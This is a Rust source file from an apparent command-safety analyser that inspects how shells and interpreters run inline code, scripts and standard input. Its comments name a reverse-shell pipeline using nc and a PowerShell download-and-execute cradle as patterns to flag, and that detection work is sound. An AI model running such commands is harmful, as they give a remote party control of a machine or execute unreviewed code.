//! Analyses programs that run source code given as a string, such as shells, `python -c`,
//! `node -e`, `awk` and `eval`.

use super::args::Args;
use super::file_access::script_runs;
use super::file_access::{self, display_text};
use super::{Flow, Invocation, Word, command_line, first_text, is_in};
use crate::Danger;
use crate::{Effects, Footprint};

/// Options with which an interpreter that has no script does some work and exits, as `node --test` does.
const BATCH_OPTIONS: &str = "S h m modules ini info run test v8-options";
/// The modules of Python's standard library that run the statements in their standard input.
const PYTHON_CONSOLE_MODULES: &str = "asyncio code pdb";

/// Analyses `sh -c TEXT`, `sh SCRIPT`, or a shell that reads commands from standard input.
pub(super) fn analyse_sh(call: &Invocation<'_>, footprint: &mut Footprint) -> Flow {
    let (args, rest) = Args::parse_leading(call.words, "o O rcfile init-file");
    // An option such as `+e` is not the script, and neither is `-`, which ends the options.
    let rest = if first_text(rest).starts_with('+') { &rest[1..] } else { rest };
    let rest = if first_text(rest) == "-" { &rest[1..] } else { rest };
    match rest.first() {
        // `-n` only checks the syntax.
        _ if args.has("help version") || args.has("n") && !args.has("c i") => Flow::default(),
        Some(text) if args.has("c") => {
            call.analyse_inline_code(&with_positional_parameters(&text.text, &rest[1..]), "sh", footprint)
        }
        Some(script) if !args.has("s") && script.text != "/dev/stdin" => {
            call.analyse_script_file(script, "sh", footprint)
        }
        _ => {
            // This is a typical reverse shell. In `cat PIPE | sh -i | nc HOST PORT`, the remote
            // host supplies the commands.
            if args.has("i") && call.input.text.is_none() && !call.input.is_absent() {
                footprint.add_danger(Danger::OpensBackdoor, "runs commands from a pipe (possible reverse shell)");
            }
            check_interactive(call, footprint);
            call.analyse_stdin_as_code("sh", footprint)
        }
    }
}

/// Reports a shell or interpreter that waits for commands, if the action supplies none. An agent can then type
/// them into its terminal, and Codex sends no hook event for that.
pub(super) fn check_interactive(call: &Invocation<'_>, footprint: &mut Footprint) {
    if call.input.is_absent() && !footprint.is_in_script() {
        super::report_interactive_shell(call.name, footprint);
    }
}

/// Returns the script of `sh -c SCRIPT NAME ARGUMENTS`, preceded by commands that set its
/// positional parameters.
fn with_positional_parameters(text: &str, arguments: &[Word]) -> String {
    let Some((name, arguments)) = arguments.split_first() else { return text.to_owned() };
    let is_parameter =
        |rest: &str| rest.trim_start_matches('{').starts_with(|ch: char| ch.is_ascii_digit() || ch == '@' || ch == '*');
    // `for NAME; do` iterates over the parameters without mentioning them.
    if !text.split('$').skip(1).any(is_parameter) && !text.contains("for ") {
        return text.to_owned();
    }

    let quote = |word: &Word| {
        let (home, rest) = word.text.strip_prefix('~').map_or(("", word.text.as_str()), |rest| ("~", rest));
        format!("{home}'{}'", rest.replace('\'', r"'\''"))
    };
    let arguments: Vec<String> = arguments.iter().map(quote).collect();
    // `set` cannot assign `$0`, so a variable stands in for it.
    let text = text.replace("${0}", "${_0}").replace("$0", "${_0}");
    format!("_0={}; set -- {}\n{text}", quote(name), arguments.join(" "))
}

pub(super) fn analyse_su(call: &Invocation<'_>, footprint: &mut Footprint) -> Flow {
    let args = Args::new(call.words, "c s g G u command shell group user session-command");
    match args.value("c command session-command") {
        Some(text) => call.analyse_inline_code(text, "sh", footprint),
        None => {
            footprint.add_effects(Effects::RUNS_CODE | Effects::PERMISSIONS);
            if call.input.is_absent() {
                super::report_interactive_shell(call.name, footprint);
            }
            call.analyse_stdin_as_code("sh", footprint)
        }
    }
}

pub(super) fn analyse_eval(call: &Invocation<'_>, footprint: &mut Footprint) -> Flow {
    let language = if call.name == "eval" { "sh" } else { "powershell" };
    match call.arguments() {
        // PowerShell's `iex` has neither arguments nor input here, so its code is unknown. For
        // example, `iex (New-Object Net.WebClient).DownloadString(…)` gets its code from an
        // expression.
        [] if call.name != "eval" && call.input.is_absent() => {
            footprint.add_effects(Effects::RUNS_CODE | Effects::ANALYSIS_INCOMPLETE);
            footprint.mark_incomplete("runs code that is not visible in the command");
            Flow::default()
        }
        [] => call.analyse_stdin_as_code(language, footprint),
        words => call.analyse_inline_code(command_line(words).trim_start_matches("-Command "), language, footprint),
    }
}

pub(super) fn analyse_source(call: &Invocation<'_>, footprint: &mut Footprint) -> Flow {
    match call.arguments().first() {
        Some(word) if word.text != "/dev/stdin" => call.analyse_script_file(word, "sh", footprint),
        _ => call.analyse_stdin_as_code("sh", footprint),
    }
}

/// Analyses an interpreter such as `python` or `node`, which runs inline code, a module, a script
/// or its standard input. `code_options` lists the options whose value is code.
pub(super) fn analyse_interpreter(
    call: &Invocation<'_>,
    language: &str,
    code_options: &str,
    value_options: &str,
    footprint: &mut Footprint,
) -> Flow {
    let (args, rest) = Args::parse_leading(call.words, &format!("{code_options} {value_options}"));
    // For the other interpreters, `-i` edits files in place.
    if matches!(language, "python" | "javascript" | "lua") && args.has("i interactive") {
        check_interactive(call, footprint);
    }
    let lines: Vec<&str> = args.occurrences(code_options).map(|option| option.value).collect();
    if !lines.is_empty() {
        // `perl -pi -e …` edits its files in place.
        let is_in_place = |word: &Word| {
            word.text.strip_prefix('-').is_some_and(|chars| {
                chars.split('.').next().is_some_and(|chars| chars.len() < 5 && chars.contains('i'))
            })
        };
        if matches!(language, "perl" | "ruby") && call.words.iter().any(is_in_place) {
            rest.iter().for_each(|file| drop(file_access::analyse_write(file, footprint)));
        }
        return call.analyse_inline_code(&lines.join("\n"), language, footprint);
    }

    // `python -m NAME` runs either a local file or an installed program such as `pip`.
    if let Some(module) = args.value("m").filter(|_| language == "python") {
        if is_in(module, PYTHON_CONSOLE_MODULES) {
            check_interactive(call, footprint);
        }
        let words: Vec<Word> = std::iter::once(Word::from(module)).chain(rest.iter().cloned()).collect();
        let file = Word::literal(format!("{}.py", module.replace('.', "/")));
        if footprint.file_state(&footprint.classify_path(&file).path).is_sensitive() {
            call.analyse_executed_file(&file, language, footprint);
        } else {
            script_runs::check_run(&file, language, footprint);
        }
        return call.analyse_child(&words, call.input, footprint);
    }

    let syntax_check_options = match call.name {
        "node" => "c check",
        "ruby" => "c",
        "php" => "l",
        _ => "",
    };
    match rest.first() {
        None if args.has("help version V v") => Flow::default(),
        None if args.has_options() && args.has_only(syntax_check_options) => Flow::default(),
        Some(script) if script.text.contains("node_modules/.bin/") => {
            call.analyse_script_file(script, language, footprint);
            call.analyse_child(rest, call.input, footprint)
        }
        Some(script) if script.text != "-" && script.text != "/dev/stdin" => {
            call.analyse_script_file(script, language, footprint)
        }
        _ => {
            // `-i` either was reported above, or prints the configuration, as in `php -i`.
            if !args.has(BATCH_OPTIONS) && !args.has("i") {
                check_interactive(call, footprint);
            }
            call.analyse_stdin_as_code(language, footprint)
        }
    }
}

pub(super) fn analyse_deno(call: &Invocation<'_>, footprint: &mut Footprint) -> Flow {
    let args = Args::new(call.words, "");
    match args.operands[..] {
        [verb, code, ..] if verb.text == "eval" => call.analyse_inline_code(&code.text, "javascript", footprint),
        [verb, script, ..] if verb.text == "run" && script.text != "-" => {
            call.analyse_script_file(script, "javascript", footprint)
        }
        [] => {
            if !args.has("V h help version") {
                check_interactive(call, footprint);
            }
            call.analyse_stdin_as_code("javascript", footprint)
        }
        _ => Flow::default(),
    }
}

/// Analyses `awk PROGRAM FILES`.
pub(super) fn analyse_awk(call: &Invocation<'_>, footprint: &mut Footprint) -> Flow {
    let args = Args::new(call.words, "F v f i file field-separator assign");
    let files = match args.operands.split_first() {
        Some((program, files)) if !args.has("f file") => {
            call.analyse_inline_code(&program.text, "awk", footprint);
            files
        }
        _ => &args.operands[..],
    };
    footprint.add_effects(Effects::READS);
    let mut flow = Flow { text: None, is_obfuscated: call.input.text.is_some(), ..call.clone_input(footprint) };
    files.iter().for_each(|file| flow.combine(&super::file_access::analyse_read(file, footprint)));
    flow
}

impl Invocation<'_> {
    /// Analyses an interpreter that runs a script file. Also checks the arguments for framework
    /// tasks that reset a database.
    fn analyse_script_file(&self, file: &Word, language: &str, footprint: &mut Footprint) -> Flow {
        self.analyse_executed_file(file, language, footprint);
        // Files with a data extension such as `.txt` are not analysed as code when they are
        // written. Running such a file could execute unchecked code, so report the analysis as
        // incomplete.
        let extension = file
            .text
            .rsplit_once('.')
            .map(|(_, extension)| extension)
            .filter(|_| footprint.classify_path(file).is_file);
        let data_extensions =
            "txt md json yaml yml toml ini cfg csv log dat bak tmp html xml png jpg jpeg gif pdf doc docx mp3 mp4";
        if extension.is_some_and(|extension| is_in(extension, data_extensions)) {
            footprint.mark_incomplete(format_args!(
                "{} runs {}, which looks like a data file",
                self.name,
                display_text(&file.text)
            ));
        }
        super::databases::check_database_reset(self, footprint);
        Flow::default()
    }
}
